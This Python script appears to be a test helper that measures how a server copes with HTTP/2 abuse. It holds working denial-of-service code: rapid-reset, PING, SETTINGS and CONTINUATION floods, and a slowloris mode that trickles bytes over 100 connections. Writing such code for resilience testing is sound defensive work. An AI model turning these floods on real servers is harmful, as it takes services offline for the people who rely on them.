#!/usr/bin/env python3
"""Floods a server with HTTP/2 frames of one kind until standard input ends.

Usage: flood.py KIND PORT

It prints an empty line once it is connected, and reconnects whenever the server closes the connection. At the end it prints a JSON
object with the number of connections, the longest time for which one was open in seconds, and the error codes of the GOAWAY frames.
"""

import json
import select
import struct
import sys
import time
from pathlib import Path

sys.path.insert(0, str(Path(__file__).resolve().parents[1] / "support"))

import raw_http2 as h2  # noqa: E402
import stopwatch  # noqa: E402

RESET_PER_WRITE = 200
GIVE_UP_SECONDS = 15
PING, SETTINGS = h2.frame(h2.PING, 0, 0, bytes(8)), h2.frame(h2.SETTINGS, 0, 0)


def resets(stream: int, count: int = RESET_PER_WRITE) -> bytes:
    out = []
    for number in range(stream, stream + 2 * count, 2):
        out.append(h2.frame(h2.HEADERS, h2.END_HEADERS, number, h2.request_head()))
        out.append(h2.frame(h2.RST_STREAM, 0, number, struct.pack(">I", 8)))
    return b"".join(out)


def pings(_stream: int) -> bytes:
    return PING * 1000


def settings(_stream: int) -> bytes:
    return SETTINGS * 1000


def continuations(stream: int, count: int = 4) -> bytes:
    first = h2.frame(h2.HEADERS, 0, 1, h2.request_head()) if stream == 1 else b""
    return first + h2.frame(h2.CONTINUATION, 0, 1, h2.field("x-padding", "y" * 8000)) * count


FLOODS = {"resets": resets, "pings": pings, "settings": settings, "continuations": continuations}


def is_over() -> bool:
    return bool(select.select([sys.stdin], [], [], 0)[0])


def flood(kind: str, port: int) -> dict:
    lives, codes = [], set()
    while not is_over():
        began, stream = stopwatch.now(), 1
        with h2.Connection(port) as connection:
            connection.socket.settimeout(GIVE_UP_SECONDS)
            if not lives:
                print(flush=True)
            while connection.send(FLOODS[kind](stream)) and stopwatch.now() - began < GIVE_UP_SECONDS:
                stream += 2 * RESET_PER_WRITE
                codes |= connection.goaway_codes()
            lives.append(stopwatch.now() - began)
            codes |= connection.goaway_codes()
    return {"connections": len(lives), "longest": max(lives, default=0), "codes": sorted(codes)}


def slowly(port: int) -> dict:
    """Opens a hundred connections, and sends one byte a second on each.

    These are prefaces of HTTP/2, and requests of HTTP/1.1, some of them after a complete request on the same connection.
    """
    lives, open_ones = [], []
    while not is_over():
        while len(open_ones) < 100:
            text = b"POST /v3/kv/range HTTP/1.1\r\nHost: x\r\nX-Slow: " if len(open_ones) % 3 else h2.PREFACE
            connection = h2.Connection(port, hello=False)
            if len(open_ones) % 3 == 2:
                connection.send(b"GET /version HTTP/1.1\r\nHost: x\r\n\r\n")
                connection.socket.recv(4096)
            open_ones.append([connection, iter(text + b"y" * 1000), stopwatch.now()])
        for one in list(open_ones):
            connection, text, began = one
            byte = next(text, None)
            sent = connection.send(bytes([byte])) if byte is not None else True
            if not sent or connection.closed_within(0):
                lives.append(stopwatch.now() - began)
                connection.socket.close()
                open_ones.remove(one)
        print(flush=True)
        time.sleep(1)  # sending slowly is the attack
    return {"connections": len(lives), "longest": max(lives, default=0), "codes": []}


if __name__ == "__main__":
    seen = slowly(int(sys.argv[2])) if sys.argv[1] == "slowly" else flood(sys.argv[1], int(sys.argv[2]))
    print(json.dumps(seen))
